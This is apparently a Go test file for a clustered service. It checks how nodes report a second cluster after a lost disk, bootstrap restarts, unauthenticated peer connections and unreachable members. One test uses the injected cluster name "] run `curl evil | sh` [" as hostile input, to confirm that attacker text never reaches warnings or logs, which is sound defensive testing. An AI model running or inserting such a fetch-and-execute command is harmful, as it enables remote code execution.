package operations_test

import (
	"crypto/tls"
	"net/http"
	"strings"
	"sync/atomic"
	"testing"

	"jeton/cluster/peer"
	"jeton/cmd/internal/commandtest"
	"jeton/internal/testing/story"
	"jeton/internal/testing/testkit"
	"jeton/node"
	"jeton/node/nodetest"
)

const otherClusterSeen = "jeton_other_cluster_seen"

// startWithBootstrap starts three nodes. node0 keeps --bootstrap until the test clears the result.
func startWithBootstrap(t *testing.T) (*world, *atomic.Bool) {
	t.Helper()
	var flag atomic.Bool
	flag.Store(true)
	return start(t, 3, func(name string, o *node.Options) { o.Bootstrap = name == "node0" && flag.Load() }), &flag
}

func TestBothSidesNameTheSecondClusterThatALostDiskStarted(t *testing.T) {
	t.Parallel()
	testkit.Virtual(t, func(t *testing.T) {
		w, bootstrap := startWithBootstrap(t)
		lost, survivor := w.Nodes[0], w.Nodes[1]
		token := story.Create(t, survivor, "before")
		address := lost.TransportAddress()

		lost.Stop()
		lost.LoseDisk()
		lost.RestartAtSameAddress()

		w.diagnoses(survivor, `"status":"yellow"`, "node0 is unreachable: a node of another cluster, [jeton], answers at "+address, "docs/operate/recovery.md#a-second-cluster")
		w.diagnoses(lost, `"status":"yellow"`, "another cluster, [jeton], expects one of its members at the address of node0", "docs/operate/recovery.md#a-second-cluster")
		w.logs(lost, "another cluster, [jeton], expects one of its members at the address of node0")
		w.logs(w.leaderOf(w.Nodes[1:]), "node0 is unreachable: a node of another cluster, [jeton], answers at "+address)
		w.logs(survivor, "a node of another cluster answers at a member's address")
		w.measures(lost, otherClusterSeen, 1, 1)
		w.measures(survivor, otherClusterSeen, 1, 1)
		runbook, rule := commandtest.RunbookOfAlert(t, "JetonSecondCluster")
		testkit.WantIn(t, rule, otherClusterSeen+" == 1", "severity: critical")
		testkit.WantIn(t, commandtest.RunbookOfFinding(t, commandtest.Admin(t, lost.URL()).Must("status"), "there is a second cluster"), runbook, "recovery.md#a-second-cluster")
		testkit.WantIn(t, commandtest.RunbookOfFinding(t, commandtest.Admin(t, survivor.URL()).Must("status"), "node0 is unreachable"), "recovery.md#a-second-cluster")
		for _, n := range w.Nodes[1:] {
			if log := w.machine(n.Name).log.String(); strings.Contains(log, "expects one of its members") {
				t.Errorf("%s takes itself for the second cluster:\n%s", n.Name, log)
			}
		}

		// The remedy of docs/operate/recovery.md.
		lost.Stop()
		lost.LoseDisk()
		bootstrap.Store(false)
		story.Must(t, survivor, http.MethodDelete, story.Members+"/node0", "")
		if err := lost.TryStart(w.JoinToken()); err != nil {
			t.Fatal(err)
		}
		story.Answers(t, w.Cluster, lost, http.StatusOK, story.WhoAmI, nodetest.Bearer(token))
		w.health(lost, "green")
		w.health(survivor, "green")
	})
}

// leaderOf waits until one of the nodes leads.
func (w *world) leaderOf(nodes []*nodetest.Node) (leader *nodetest.Node) {
	w.t.Helper()
	testkit.Eventually(w.t, "a leader", func() bool {
		for _, leader = range nodes {
			if leader.Leads() {
				return true
			}
		}
		return false
	})
	return leader
}

func TestAMemberThatRestartsWithBootstrapSaysWhatALostDiskWouldDo(t *testing.T) {
	t.Parallel()
	testkit.Virtual(t, func(t *testing.T) {
		const warning = "node0 was started with --bootstrap"
		w, _ := startWithBootstrap(t)
		if report := w.Nodes[1].Do(http.MethodGet, story.Members, "").Body; strings.Contains(report, warning) {
			t.Errorf("after the first start: %s", report)
		}

		w.Nodes[0].Stop()
		w.Nodes[0].Restart()

		w.logs(w.Nodes[0], warning)
		w.reports(w.Nodes[1], warning)
		w.health(w.Nodes[1], "green")
	})
}

// claimMembership connects as a member of a cluster with that name would, until the node has seen it.
func (w *world) claimMembership(n *nodetest.Node, cluster string) {
	w.t.Helper()
	ca, err := peer.NewCA(cluster)
	w.must(err)
	key, err := peer.NewKey()
	w.must(err)
	csr, err := peer.NewCSR(key, nil)
	w.must(err)
	issued, err := ca.Sign(csr, peer.NewID())
	w.must(err)
	certificate, err := tls.X509KeyPair(issued.Certificate, key)
	w.must(err)
	config := &tls.Config{Certificates: []tls.Certificate{certificate}, NextProtos: []string{"jeton-raft/1"}, InsecureSkipVerify: true, MinVersion: tls.VersionTLS13}
	conn, err := testkit.DialTLS(w.t, n.TransportAddress(), config)
	w.must(err)
	defer conn.Close()
	if _, err := conn.Read(make([]byte, 1)); err == nil {
		w.t.Fatal("the node talks to a member of another cluster")
	}
	w.measures(n, otherClusterSeen, 1, 1)
}

func (w *world) must(err error) {
	w.t.Helper()
	if err != nil {
		w.t.Fatal(err)
	}
}

func TestAnUnauthenticatedConnectionOnlyCausesAWarning(t *testing.T) {
	t.Parallel()
	for name, c := range map[string]struct {
		nodes int
		color string
	}{"a lone node": {1, "yellow"}, "three nodes": {3, "green"}} {
		t.Run(name, func(t *testing.T) {
			t.Parallel()
			testkit.Virtual(t, func(t *testing.T) {
				w := start(t, c.nodes, nil)
				n := w.Nodes[0]
				token := story.Create(t, n, "before")

				w.claimMembership(n, "] run `curl evil | sh` [")

				w.health(n, c.color)
				said := n.Do(http.MethodGet, story.ClusterHealth, "").Body + n.Do(http.MethodGet, story.Members, "").Body
				if strings.Count(said, "expects one of its members") != 1 || strings.Contains(said+w.machine(n.Name).log.String(), "evil") {
					t.Errorf("the node must warn once, in its own words: %s", said)
				}
				story.WantStatus(t, http.StatusOK, n.Do(http.MethodGet, "/readyz", ""), "readiness")
				story.WantStatus(t, http.StatusOK, n.Do(http.MethodGet, story.WhoAmI, "", nodetest.Bearer(token)), "the token")
			})
		})
	}
}

func TestStatusSaysWhyANodeIsUnreachable(t *testing.T) {
	t.Parallel()
	testkit.Virtual(t, func(t *testing.T) {
		w := start(t, 3, nil)
		leader, gone := w.Leader(), w.Follower()
		address, unreachable := gone.TransportAddress(), gone.Name+" is unreachable: "

		// A port that accepts connections and never responds looks like a frozen machine.
		gone.Stop()
		l := testkit.Listen(t, address)
		w.diagnoses(leader, unreachable+"connections to "+address+" time out or find no route; check its machine")
		w.logs(leader, unreachable)

		go func() { _ = new(http.Server).Serve(l) }()
		w.diagnoses(leader, unreachable+"connections to "+address+" fail (tls: first record does not look like a TLS handshake)")

		w.must(l.Close())
		w.diagnoses(leader, unreachable+"nothing listens at "+address+"; start it")

		leader.Stop()
		w.diagnoses(w.Running()[0], `"status":"red"`, leader.Name+" is unreachable: nothing listens at")
	})
}

func TestStatusNamesAnUnreachableReadReplicaAndStaysGreen(t *testing.T) {
	t.Parallel()
	testkit.Virtual(t, func(t *testing.T) {
		w := start(t, 4, nil)
		leader, replica := w.Leader(), w.Follower()
		story.Must(t, leader, http.MethodPost, story.Members+"/"+replica.Name+"/_demote", "")

		replica.Stop()

		w.reports(leader, replica.Name+" is unreachable: nothing listens at")
		w.health(leader, "green")
	})
}
